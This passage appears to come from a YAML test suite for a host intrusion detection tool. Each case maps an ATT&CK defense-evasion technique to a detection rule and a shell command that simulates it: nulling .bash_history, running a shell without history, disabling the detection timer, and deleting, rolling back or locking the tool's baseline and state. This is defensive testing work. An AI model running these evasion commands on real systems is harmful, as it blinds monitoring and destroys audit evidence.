    - {variant: A link from `.bash_history` to `/dev/null`, rule: log.history, subject: /root/.bash_history, run: ln -sf /dev/null $f}
    - {variant: A shell with `HISTFILE=/dev/null`, rule: process.no_history, run: sleep 900 | HISTFILE=/dev/null bash -i &}
  T1562.001 Disable or Modify Tools:
    - variant: The timer of host detection is disabled
      rule: schedule.timer
      severity: medium
      subject: custodes-detection.timer
      prepare: |
        printf '[Timer]\nOnCalendar=daily\n[Install]\nWantedBy=timers.target\n' > /etc/systemd/system/$f
        systemctl enable --no-reload $f
      run: systemctl disable --no-reload $f
    - variant: The state is replaced by an older copy
      rule: state.rolled_back
      subject: state.json
      scan: own
      run: cp -a $state /opt/old; scan; scan; cp -a /opt/old/. $state
    - variant: The baseline is replaced by an older copy
      rule: state.rolled_back
      subject: state.json
      scan: own
      run: cp -a $state/baseline.json /opt; sleep 1; custodes detect --rebaseline --yes; scan; cp -a /opt/baseline.json $state
    - {variant: The baseline is deleted, rule: baseline.missing, subject: baseline.json, scan: own, run: rm $state/$f}
    - {variant: The baseline is edited, rule: baseline.damaged, subject: baseline.json, scan: own, run: sed -i s/cron/corn/ $state/$f}
    - {variant: The state directory is deleted, rule: baseline.missing, subject: baseline.json, scan: own, run: rm -r $state}
    - variant: A program starts after the state directory became read-only
      rule: process.temporary_executable
      scan: own
      run: mount --bind -o ro $state $state; start /tmp/unrecorded
    - {variant: The state directory is read-only, rule: state.unwritable, subject: /, scan: own, run: mount --bind -o ro $state $state}
    - {variant: The state is replaced by a FIFO, rule: state.damaged, subject: state.json, scan: own, run: rm $state/$f; mkfifo $state/$f}
    - {variant: The configuration is replaced by a FIFO, rule: config.invalid, subject: configuration, scan: own, run: rm $config; mkfifo $config}
    - variant: "`/etc/machine-id` is a FIFO, while a program runs in `/tmp`"
      rule: process.temporary_executable
      scan: sweep
      run: umount -q /etc/machine-id || true; rm /etc/machine-id; mkfifo /etc/machine-id; start /tmp/unseen
    - variant: Root stops the timer or replaces the agent
      out_of_scope: Only a check outside the host can detect this reliably. The alert `HostDetectionSilent` and a rollout with `--check` do.
